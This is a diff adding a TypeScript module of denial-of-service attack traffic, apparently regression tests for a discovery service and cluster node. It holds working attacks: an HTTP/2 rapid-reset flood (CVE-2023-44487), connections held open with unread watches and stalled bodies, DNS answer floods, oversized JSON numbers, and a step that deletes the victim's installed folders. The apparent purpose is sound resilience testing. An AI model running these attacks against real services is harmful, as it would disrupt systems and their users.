@@ -1,0 +1,209 @@
+/** Cheap traffic that once ended, stalled or bloated the discovery service or a node. */
+import { createSocket } from "node:dgram";
+import { rmSync } from "node:fs";
+import { join } from "node:path";
+import { encode } from "dns-packet";
+import { FrameFlag, FrameType, Setting } from "#wire/grpc/http2/http2.ts";
+import * as rpc from "#wire/proto/gen/rpc.ts";
+import { block, frame, HELLO, httpHeaders, rstStream, settings } from "#test/wire/grpc/support/frames.ts";
+import { ATTACKER, FORM, grpcCalls, HOST, hold, pour, repeat, send, sendOk } from "./traffic.ts";
+
+export interface Victim {
+  /** The HTTP port of the service, or the client port of the leader. */
+  readonly port: number;
+  readonly dnsPort: number;
+  /** A temporary folder. For an attack that `needsCopy`, it holds the package from which the victim runs. */
+  readonly installation: string;
+}
+
+export interface Attack {
+  /** `service` has the limits of docs/discovery/production.md, and `default-service` has none. */
+  readonly target: "service" | "default-service" | "node";
+  /** Whether the attack changes the victim's installed files. A copy is slow to make, and has no compile cache. */
+  readonly needsCopy?: boolean;
+  /** Prepares the victim and starts the traffic. */
+  readonly start: (victim: Victim) => void | Promise<void>;
+}
+
+const CLOSED_WINDOW = Buffer.concat([HELLO, settings([Setting.initialWindowSize, 0])]);
+
+export const ATTACKS: Readonly<Record<string, Attack>> = {
+  "duplicate-member-id": {
+    target: "service",
+    async start({ port }) {
+      const token = await newToken(port, 1);
+      await sendOk(
+        { port, method: "PUT", path: `/${token}/abc`, headers: FORM },
+        "value=a=http://a.test:2380",
+      );
+      const put = rpc.newPutRequest({
+        key: Buffer.from(`/_etcd/registry/${token}/members/abc`),
+        value: Buffer.from("b=http://b.test:2380"),
+      });
+      hold(port, 1, (socket) => {
+        socket.resume().write(Buffer.concat([HELLO, grpcCalls(1, "KV/Put", rpc.encodePutRequest(put))]));
+        socket.setTimeout(10, () => socket.destroy());
+      });
+    },
+  },
+  "service-rapid-reset": { target: "service", start: ({ port }) => resetRapidly(port, 1) },
+  "node-rapid-reset": { target: "node", start: ({ port }) => resetRapidly(port, 4) },
+  "large-dns-answers": {
+    target: "service",
+    async start({ port, dnsPort }) {
+      const query = srvQuery(await newLargeToken(port, 9, 9), 1);
+      const socket = createSocket("udp4").bind(0, ATTACKER);
+      setInterval(() => socket.send(query, dnsPort, HOST), 5);
+    },
+  },
+  "open-pages": {
+    target: "service",
+    async start({ port }) {
+      const token = await newLargeToken(port, 9, 32);
+      hold(port, 190, (socket, index) => {
+        socket.write(`GET /${token} HTTP/1.1\r\nHost: h${index}.test\r\nAccept: text/event-stream\r\n\r\n`);
+      });
+      void repeat({ port, path: `/${token}`, headers: { Accept: "text/html" } });
+    },
+  },
+  "service-unread-watches": { target: "service", start: watchLargeToken },
+  "default-service-unread-watches": { target: "default-service", start: watchLargeToken },
+  "node-unread-watches": {
+    target: "node",
+    async start({ port }) {
+      await putLargeValue(port);
+      leaveWatchesUnread(port, "large");
+    },
+  },
+  "unread-ranges": {
+    target: "node",
+    async start({ port }) {
+      await putLargeValue(port);
+      const range = rpc.encodeRangeRequest(rpc.newRangeRequest({ key: Buffer.from("large/a") }));
+      const calls = Buffer.concat([CLOSED_WINDOW, grpcCalls(1000, "KV/Range", range)]);
+      hold(port, 5, (socket) => socket.resume().write(calls));
+    },
+  },
+  "unread-ranges-on-many-connections": {
+    target: "node",
+    async start({ port }) {
+      await putLargeFolder(port);
+      const range = rpc.newRangeRequest({ key: Buffer.from("large/"), rangeEnd: Buffer.from("large0") });
+      const call = Buffer.concat([CLOSED_WINDOW, grpcCalls(1, "KV/Range", rpc.encodeRangeRequest(range))]);
+      hold(port, 200, (socket) => socket.resume().write(call));
+    },
+  },
+  "unread-json-on-many-connections": {
+    target: "node",
+    async start({ port }) {
+      await putLargeFolder(port);
+      const body = JSON.stringify({ key: btoa("large/"), range_end: btoa("large0") });
+      const head = `POST /v3/kv/range HTTP/1.1\r\nHost: x\r\nContent-Length: ${body.length}`;
+      hold(port, 200, (socket) => socket.write(`${head}\r\n\r\n${body}`));
+    },
+  },
+  "unread-watches-on-many-connections": {
+    target: "node",
+    async start({ port }) {
+      await putLargeFolder(port);
+      leaveWatchesUnread(port, "large", 1000, 1);
+    },
+  },
+  "slashes-in-a-key": {
+    target: "node",
+    start: ({ port }) => void repeat({ port, path: `/ui/keys?key=${"/".repeat(60_000)}` }),
+  },
+  "upgrade-then-page": {
+    target: "node",
+    needsCopy: true,
+    start({ port, installation }) {
+      for (const folder of ["dist", "src", "public"]) rmSync(join(installation, folder), { recursive: true });
+      setInterval(() => void send({ port, path: "/ui/" }).catch(() => undefined), 20);
+    },
+  },
+  "bodies-that-never-come": {
+    target: "node",
+    start({ port }) {
+      hold(port, 200, (socket) => {
+        socket.resume().write("POST /v3/kv/range HTTP/1.1\r\nHost: x\r\nTransfer-Encoding: chunked\r\n\r\n");
+      });
+    },
+  },
+  "huge-json-number": {
+    target: "node",
+    start({ port }) {
+      const body = Buffer.from(`{"key":"YQ==","limit":${"9".repeat(8_000_000)}}`);
+      void repeat({ port, method: "POST", path: "/v3/kv/range" }, body);
+    },
+  },
+};
+
+export async function newToken(port: number, size: number): Promise<string> {
+  return new URL(await sendOk({ port, path: `/new?size=${size}` })).pathname.slice(1);
+}
+
+export function srvQuery(token: string, id: number): Buffer {
+  const name = `_etcd-server._tcp.${token}.discovery.internal`;
+  return encode({ type: "query", id, questions: [{ type: "SRV", name }] });
+}
+
+/** Makes a token whose members have long names and 16 long peer URLs each: 8 KB a member. */
+async function newLargeToken(port: number, size: number, members: number): Promise<string> {
+  const token = await newToken(port, size);
+  const domain = `${"d".repeat(56)}.`.repeat(4);
+  for (let member = 1; member <= members; member++) {
+    const name = `m${member}`.padEnd(250, "n");
+    const urls = Array.from({ length: 16 }, (_, at) => `${name}=http://m${member}u${at}.${domain}test:2380`);
+    await sendOk(
+      { port, method: "PUT", path: `/${token}/${member}`, headers: FORM },
+      `value=${urls.join(",")}`,
+    );
+  }
+  return token;
+}
+
+async function putLargeValue(port: number, name = "a"): Promise<void> {
+  const put = JSON.stringify({ key: btoa(`large/${name}`), value: btoa("v".repeat(258_000)) });
+  await sendOk({ port, method: "POST", path: "/v3/kv/put" }, put);
+}
+
+/** Stores 5 MB, which is more than the operating system buffers for a connection. */
+async function putLargeFolder(port: number): Promise<void> {
+  for (let at = 0; at < 20; at++) await putLargeValue(port, String(at));
+}
+
+/** Opens and resets 20,000 streams a second on each connection (CVE-2023-44487). */
+function resetRapidly(port: number, connections: number): void {
+  const request = frame(
+    FrameType.headers,
+    FrameFlag.endHeaders | FrameFlag.endStream,
+    1,
+    block(httpHeaders("GET", "/health")),
+  );
+  const pair = Buffer.concat([request, rstStream(1)]);
+  hold(port, connections, (socket) => {
+    let id = 1;
+    socket.write(HELLO);
+    pour(socket, 10, () => {
+      const batch = Buffer.alloc(200 * pair.length, pair);
+      for (let at = 0; at < batch.length; at += pair.length, id += 2) {
+        batch.writeUInt32BE(id, at + 5);
+        batch.writeUInt32BE(id, at + request.length + 5);
+      }
+      return batch;
+    });
+  });
+}
+
+async function watchLargeToken({ port }: Victim): Promise<void> {
+  leaveWatchesUnread(port, `/_etcd/registry/${await newLargeToken(port, 9, 32)}/members`);
+}
+
+/** Opens watches on the whole history of a folder, with a flow-control window of 0. */
+function leaveWatchesUnread(port: number, folder: string, connections = 50, streams = 100): void {
+  const range = { key: Buffer.from(`${folder}/`), rangeEnd: Buffer.from(`${folder}0`) };
+  const createRequest = rpc.newWatchCreateRequest({ ...range, startRevision: 1 });
+  const watch = rpc.encodeWatchRequest(rpc.newWatchRequest({ createRequest }));
+  const calls = Buffer.concat([CLOSED_WINDOW, grpcCalls(streams, "Watch/Watch", watch)]);
+  hold(port, connections, (socket) => socket.resume().write(calls));
+}
